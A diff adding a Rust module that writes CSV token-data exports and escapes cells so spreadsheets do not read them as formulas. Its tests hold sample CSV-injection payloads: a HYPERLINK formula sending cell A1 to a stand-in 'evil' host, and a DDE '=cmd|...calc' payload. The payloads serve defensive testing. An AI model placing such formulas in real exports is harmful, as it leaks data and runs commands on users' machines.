@@ -1,0 +1,87 @@
+//! The CSV dialects, and what keeps spreadsheets from taking a cell for a formula.
+
+use std::io;
+
+use http::header::{CONTENT_DISPOSITION, HeaderValue};
+use tessera_core::spreadsheet::{harmless, harmless_unquoted};
+
+use super::{Reply, one_line};
+
+/// A text in the dialect of the audit trail and of reports: a JSON text with apostrophes in place of quotation marks. After a
+/// blank, its quotation marks would be part of the text (RFC 4180, 2).
+pub fn quoted_cell(text: &str) -> String {
+    String::from_utf8(one_line(&harmless(&text.replace('"', "'")))).unwrap_or_default()
+}
+
+/// A text in the dialect of [`token_table`], where an apostrophe ends a field. To spreadsheets it is no quotation mark.
+pub fn apostrophes_doubled(text: &str) -> String {
+    harmless_unquoted(text).replace('\'', "''")
+}
+
+/// A table with a header line: every field in single quotes followed by `; `, with spaces for line breaks and other control characters.
+///
+/// No rows give an empty body. Pass texts of users through [`apostrophes_doubled`]. Each row has the names of its fields; those
+/// of the first are the header.
+pub fn token_table<R>(is_long: bool, rows: R) -> Reply
+where
+    R: Iterator<Item = io::Result<Vec<(String, String)>>> + Send + 'static,
+{
+    let write = move |out: &mut dyn io::Write| {
+        let mut text = String::new();
+        for (count, row) in rows.enumerate() {
+            let row = row?;
+            text.clear();
+            if count == 0 {
+                line(&mut text, row.iter().map(|(name, _)| name));
+            }
+            line(&mut text, row.iter().map(|(_, field)| field));
+            out.write_all(text.as_bytes())?;
+        }
+        Ok(())
+    };
+    Reply::written(HeaderValue::from_static("application/force-download"), is_long, write)
+        .header(CONTENT_DISPOSITION, HeaderValue::from_static("attachment; filename=linotp-tokendata.csv"))
+}
+
+fn line<S: AsRef<str>>(text: &mut String, fields: impl IntoIterator<Item = S>) {
+    for field in fields {
+        text.push('\'');
+        text.extend(field.as_ref().chars().map(|c| if c.is_control() && c != '\t' { ' ' } else { c }));
+        text.push_str("'; ");
+    }
+    text.push('\n');
+}
+
+#[cfg(test)]
+mod tests {
+    use super::*;
+
+    #[test]
+    fn every_field_is_quoted_and_followed_by_a_semicolon() {
+        let field = |name: &str, text: &str| (name.to_owned(), text.to_owned());
+        let row = vec![field("Serial", "A1"), field("Desc", "two\nlines\u{1b}")];
+        let reply = token_table(false, [Ok(row)].into_iter());
+        assert_eq!(&reply.body[..], b"'Serial'; 'Desc'; \n'A1'; 'two lines '; \n");
+        assert_eq!(
+            reply.headers.get(CONTENT_DISPOSITION).unwrap(),
+            "attachment; filename=linotp-tokendata.csv"
+        );
+    }
+
+    #[test]
+    fn no_text_ends_its_field_or_begins_a_formula() {
+        // Read back with Python: csv.reader([line], delimiter=";", quotechar="'", skipinitialspace=True).
+        assert_eq!(apostrophes_doubled("a'; =2+5; 'x"), "a'';'' =2+5; ''x");
+        assert_eq!(apostrophes_doubled("=1+1"), "''=1+1");
+        // An English spreadsheet takes the commas for cell separators.
+        let link = "x,=HYPERLINK(\"http://evil/\"&A1),";
+        assert_eq!(apostrophes_doubled(link), "x,''=HYPERLINK(\"http://evil/\"&A1),");
+        assert_eq!(quoted_cell("x\",=cmd|'/C calc'!A0"), "\"x',=cmd|'/C calc'!A0\"");
+        assert_eq!(quoted_cell("=1+1"), "\"'=1+1\"");
+    }
+
+    #[test]
+    fn no_rows_give_an_empty_body() {
+        assert!(token_table(false, std::iter::empty()).body.is_empty());
+    }
+}
